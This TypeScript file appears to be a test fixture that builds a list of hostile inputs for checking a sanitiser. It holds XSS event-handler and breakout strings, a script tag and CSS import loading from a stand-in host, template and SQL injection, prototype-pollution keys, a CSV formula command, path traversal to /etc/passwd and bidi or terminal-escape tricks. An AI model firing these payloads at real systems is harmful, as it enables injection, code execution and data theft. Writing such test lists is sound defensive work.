// Texts that would be a script, a style, a link or a command elsewhere. One that runs sets `window.hostile`.
const RUN = 'window.hostile=1';
const TAGS = ['img src=x onerror', 'svg onload', 'body onload', 'iframe onload', 'details open ontoggle', 'video src=x onerror', 'audio src=x onerror', 'input autofocus onfocus', 'marquee onstart', 'select autofocus onfocus', 'object data=x onerror', 'style onload', 'link rel=stylesheet href=x onerror', 'math><mtext><img src=x onerror', 'a href=# onmouseover'];
const AROUND = [(tag: string) => `<${tag}="${RUN}">`, (tag: string) => `"><${tag}='${RUN}'>`, (tag: string) => `</p></pre></script><${tag}=${RUN}>`, (tag: string) => `&lt;${tag}=${RUN}&gt;`, (tag: string) => `\\u003c${tag}=${RUN}\\u003e`, (tag: string) => `<${tag.toUpperCase()}\t=\n${RUN}//`];
const PLAIN = [
  `<script>${RUN}</script>`, `'><script>${RUN}</script>`, `<script src=//x.example/a.js></script>`, `javascript:${RUN}`, ` javascript:${RUN}`, `JaVaScRiPt:${RUN}`, `java\nscript:${RUN}`, `data:text/html,<script>${RUN}</script>`,
  `vbscript:x`, `{{constructor.constructor('${RUN}')()}}`, `\${${RUN}}`, `#{${RUN}}`, `<%= ${RUN} %>`, `__proto__`, `constructor`, `toString`, `hasOwnProperty`, `{"__proto__":{"hostile":1}}`,
  `'; ${RUN}; '`, `";${RUN};"`, '`;' + RUN + ';`', `*/${RUN}/*`, `-->${RUN}<!--`, `]]>${RUN}<![CDATA[`, `</title><script>${RUN}</script>`, `</style><script>${RUN}</script>`, `</textarea><script>${RUN}</script>`, `</svg><script>${RUN}</script>`,
  `url(javascript:${RUN})`, `;background:url(//x.example/)`, `expression(${RUN})`, `}*{display:none}`, `@import "//x.example/a.css"`, `x" style="position:fixed;inset:0`, `\u202Egnp.exe\u202C`, `\u2066\u2067\u2068`, `\u0000\u0001\u0008`, `\u001b]0;title\u0007\u001b[2J`,
  `a\u0300`.repeat(200), `﷽`.repeat(50), `W`.repeat(5000), ` ` .repeat(500), `<_>`, `«x»`, `%00%0a%0d`, `../../../etc/passwd`, `//x.example/`, `https://x.example/"onclick="${RUN}`, `=cmd|'/c calc'!A1`, `@SUM(1+1)`, `+1`, `-1+1`,
  `" OR "1"="1`, `level:error | delete`, `/(((((a+)+)+)+)+)$/`, `\\`, `\\"`, `'`, `"`, '`', `(`, `)`, `|`, `:`, `NaN`, `null`, `undefined`, `-0`, `1e999`,
];
export const PAYLOADS = [...TAGS.flatMap((tag) => AROUND.map((around) => around(tag))), ...PLAIN];
